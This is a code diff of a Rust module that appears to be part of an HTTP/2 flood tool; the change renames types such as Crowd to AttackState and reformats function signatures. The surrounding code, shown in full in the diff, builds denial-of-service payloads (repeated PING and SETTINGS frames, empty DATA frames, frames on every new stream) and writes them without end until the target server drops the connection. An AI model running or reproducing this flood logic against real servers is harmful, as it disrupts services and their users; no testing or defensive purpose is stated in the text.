@@ -13,7 +13,7 @@ use tokio::{
 };
 
 use super::{
-    Crowd,
+    AttackState,
     frames::{
         CONTINUATION, DATA, END_HEADERS, END_STREAM, HEADERS, PING, RST_STREAM, SETTINGS, call_headers, frame,
         handshake, header, literal, streaming,
@@ -29,12 +29,12 @@ const STREAMS_A_TURN: u32 = 256;
 const WINDOW_BYTES: u32 = 1 << 30;
 
 /// Makes the next piece of a flood.
-pub(super) type Again = Box<dyn FnMut() -> Vec<u8>>;
+pub(super) type PieceGenerator = Box<dyn FnMut() -> Vec<u8>>;
 
 /// The beginning of a flood, and its continuation.
-pub(super) fn of(attack: Attack, port: Port) -> (Vec<u8>, Again) {
+pub(super) fn of(attack: Attack, port: Port) -> (Vec<u8>, PieceGenerator) {
     let mut begin = handshake(WINDOW_BYTES);
-    let again: Again = match attack {
+    let again: PieceGenerator = match attack {
         Attack::Pings => the_same(&frame(PING, 0, 0, &[7; 8])),
         Attack::Settings => the_same(&frame(SETTINGS, 0, 0, &[0, 3, 0, 0, 0, 100])),
         Attack::EmptyData => {
@@ -86,13 +86,13 @@ pub(super) fn of(attack: Attack, port: Port) -> (Vec<u8>, Again) {
 }
 
 /// Repeats the same bytes.
-fn the_same(one: &[u8]) -> Again {
+fn the_same(one: &[u8]) -> PieceGenerator {
     let piece = one.repeat(PIECE_BYTES.div_ceil(one.len()));
     Box::new(move || piece.clone())
 }
 
 /// Sends frames on each new stream. The connection ends when no stream numbers are left.
-fn on_new_streams(mut each: impl FnMut(u32, &mut Vec<u8>) + 'static) -> Again {
+fn on_new_streams(mut each: impl FnMut(u32, &mut Vec<u8>) + 'static) -> PieceGenerator {
     let mut stream = 1;
     Box::new(move || {
         let mut piece = Vec::new();
@@ -108,7 +108,12 @@ fn on_new_streams(mut each: impl FnMut(u32, &mut Vec<u8>) + 'static) -> Again {
 }
 
 /// Sends the flood until the server ends the connection.
-pub(super) async fn endless(crowd: &Crowd, stream: TcpStream, begin: Vec<u8>, again: Again) -> io::Result<()> {
+pub(super) async fn endless(
+    crowd: &AttackState,
+    stream: TcpStream,
+    begin: Vec<u8>,
+    again: PieceGenerator,
+) -> io::Result<()> {
     let (read, write) = stream.into_split();
     tokio::select! {
         read = discard(read) => read,
@@ -117,11 +122,16 @@ pub(super) async fn endless(crowd: &Crowd, stream: TcpStream, begin: Vec<u8>, ag
 }
 
 /// Sends the same bytes until the server ends the connection.
-pub(super) async fn flood(crowd: &Crowd, stream: TcpStream, begin: &[u8], again: &[u8]) -> io::Result<()> {
+pub(super) async fn flood(crowd: &AttackState, stream: TcpStream, begin: &[u8], again: &[u8]) -> io::Result<()> {
     endless(crowd, stream, begin.to_vec(), the_same(again)).await
 }
 
-async fn pour(crowd: &Crowd, mut write: OwnedWriteHalf, begin: Vec<u8>, mut again: Again) -> io::Result<()> {
+async fn pour(
+    crowd: &AttackState,
+    mut write: OwnedWriteHalf,
+    begin: Vec<u8>,
+    mut again: PieceGenerator,
+) -> io::Result<()> {
     let mut piece = begin;
     while !piece.is_empty() {
         write.write_all(&piece).await?;
